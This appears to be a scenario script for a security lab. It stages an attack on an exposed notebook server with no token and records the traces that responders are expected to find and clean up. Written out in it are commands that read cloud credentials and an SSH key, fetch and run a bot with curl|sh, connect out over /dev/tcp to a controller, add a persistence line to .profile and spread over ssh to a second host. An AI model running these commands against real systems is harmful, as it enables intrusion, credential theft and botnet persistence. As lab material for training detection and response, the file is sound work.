# Ann's notebook server on app-1 has no token, so a stranger takes her cloud keys and leaves a flood bot on two hosts, while her own long job runs.
# After reports of exposed notebook servers. The bot and Ann's job are both only `sleep`.
FROM=203.0.113.191 FILES=203.0.113.192 MASTER=203.0.113.193 BOT=/dev/shm/.x/dbus-launch
joins $FROM
server $FILES
holds $MASTER 6667
inert x86_64
new_key sync ann@app-1
service app-1 notebook ann "${IP[app-1]}" 8888
on app-1 "install -m600 -o ann /dev/stdin /home/ann/.ssh/id_ed25519; install -d -o ann /home/ann/.aws /home/ann/bin
  echo aws_secret_access_key=made-up | install -m600 -o ann /dev/stdin /home/ann/.aws/credentials
  install -o ann /usr/bin/sleep /home/ann/bin/forecast; ssh-keyscan web-1 2>/dev/null | install -o ann /dev/stdin /home/ann/.ssh/known_hosts" <"$LAB/keys/sync"
on web-1 'cat >>/home/ann/.ssh/authorized_keys' <"$LAB/keys/sync.pub"
habit login web-1 ann "${IP[app-1]}" sync
cat >"$LAB/outside/b.sh" <<SCRIPT
pgrep -x dbus-launch >/dev/null && exit
mkdir -p ${BOT%/*}; curl -so $BOT http://$FILES:8080/x86_64; chmod +x $BOT
setsid -f bash -c 'exec $BOT 99999 3<>/dev/tcp/$MASTER/6667' </dev/null >/dev/null 2>&1
grep -qF b.sh /home/ann/.profile || echo '(curl -sm5 http://$FILES:8080/b.sh | sh) >/dev/null 2>&1 &' >>/home/ann/.profile
SCRIPT
asks() { post $FROM app-1 :8888/api/terminals "run $1" >/dev/null; }
settle desk curl -so /dev/null --interface "$LAPTOP" "http://${IP[app-1]}:8888/"

entry app-1 $FROM notebook notebook.service
reached app-1 web-1
exposed /home/ann/.aws/credentials
exposed /home/ann/.ssh/id_ed25519 "$(fingerprint sync)"

sits ann app-1
step app-1 ann no "credentials|id_ed25519|$FROM" "$FROM makes the notebook show Ann's cloud keys and her key for ssh"
lasting app-1 "$FROM|$FILES|$MASTER|dbus-launch"
asks 'id; cd /home/ann; cat .aws/credentials .ssh/id_ed25519 .ssh/known_hosts'
close
works 'setsid -f bin/forecast 88888 </dev/null >forecast.log 2>&1'
step app-1 ann yes "$(started dbus-launch $MASTER)" "fetches a bot to /dev/shm and starts it, connected to $MASTER"
asks "curl -s http://$FILES:8080/b.sh | sh"
also app-1 ann yes '\.profile' "has Ann's profile fetch it again"
works "echo 'export FORECAST_DAYS=30' >>.profile"
leaves
step web-1 ann yes "app-1|${IP[app-1]}" "logs in from app-1 with that key"
lasting web-1 "$FILES|$MASTER|dbus-launch"
asks "ssh -n web-1 'curl -s http://$FILES:8080/b.sh | sh'"
also web-1 ann yes "$(started dbus-launch $MASTER)" "starts the same bot"
also web-1 ann yes '\.profile' "adds the same line to her profile"
alert web-1 "Connection to an IRC server"

their_addresses $FROM $FILES $MASTER
stolen_key sync ann web-1
for host in app-1 web-1; do
  way $host process $BOT
  way $host line /home/ann/.profile "http://$FILES:8080/b.sh"
  left $host file "${BOT%/*}/"
  keeps "Ann's profile on $host" has_line $host /home/ann/.profile .bashrc
done
# The bot keeps the intruder's login on web-1 open, and with it these processes.
for process in '/lib/systemd/systemd --user' '(sd-pam)'; do left web-1 process "$process" ann; done
way app-1 manual "the notebook server has no token"
way app-1 manual "the cloud keys in /home/ann/.aws/credentials"
keeps "Ann's long job" has_process app-1 bin/forecast ann
keeps "Ann's new line in her profile" has_line app-1 /home/ann/.profile FORECAST_DAYS
